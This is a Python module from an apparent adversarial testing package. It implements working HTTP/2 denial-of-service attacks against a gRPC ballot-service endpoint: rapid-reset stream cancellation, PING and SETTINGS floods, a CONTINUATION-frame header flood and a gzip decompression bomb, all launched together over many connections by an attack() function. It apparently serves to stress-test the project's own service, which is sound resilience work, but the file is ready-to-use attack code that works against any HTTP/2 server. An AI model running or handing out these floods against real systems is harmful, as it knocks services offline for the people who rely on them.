"""Floods of valid HTTP/2 frames, and a message that expands when decompressed."""

import asyncio
import struct
import zlib
from collections.abc import Awaitable, Callable, Sequence
from functools import cache

from hostile import http2
from hostile.crowd import callers
from hostile.line import Line, Target

EACH = 3  # connections for each kind
PATH = "/quorate.v1.BallotService/CheckBallot"


async def _resets(line: Line) -> None:
    """Begin calls and cancel them at once."""
    for _ in range(50):
        stream = line.begin(PATH)
        line.write(http2.frame(http2.RESET, 0, stream, http2.CANCEL))
        line.calls.discard(stream)


async def _pings(line: Line) -> None:
    line.write(http2.frame(http2.PING, 0, 0, bytes(8)) * 50)


async def _settings(line: Line) -> None:
    line.write(http2.frame(http2.SETTINGS) * 50)


async def _headers(line: Line) -> None:
    """Send headers that nearly fill what a node takes, and more that go on without end."""
    line.begin(PATH, tuple((f"x-{number}", "v" * 1000) for number in range(14)))
    line.write(http2.frame(http2.HEADERS, 0, line.begin(PATH) + 2, http2.fields(PATH)))
    line.write(http2.frame(http2.CONTINUATION, 0, 0, bytes(8000)) * 20)


async def _bomb(line: Line) -> None:
    """Send 200 kB that unpack to 200 MB."""
    packed = _packed()
    stream = line.begin(PATH, (("grpc-encoding", "gzip"),))
    await line.send(stream, struct.pack(">BI", 1, len(packed)) + packed, end=True)
    while stream in line.calls:
        await line.change()


@cache
def _packed() -> bytes:
    press = zlib.compressobj(9, zlib.DEFLATED, 31)
    return b"".join(press.compress(bytes(1 << 20)) for _ in range(200)) + press.flush()


_KINDS: tuple[Callable[[Line], Awaitable[None]], ...] = (
    _resets,
    _pings,
    _settings,
    _headers,
    _bomb,
)


async def attack(targets: Sequence[Target]) -> None:
    """Do all of it at once."""
    _packed()
    numbers = iter(range(1 << 60))

    async def send(line: Line) -> None:
        line.begun.set()
        kind = _KINDS[next(numbers) % len(_KINDS)]
        while True:
            await kind(line)
            await asyncio.sleep(0.001)  # for the others in this process

    await callers(targets, EACH * len(_KINDS), send)
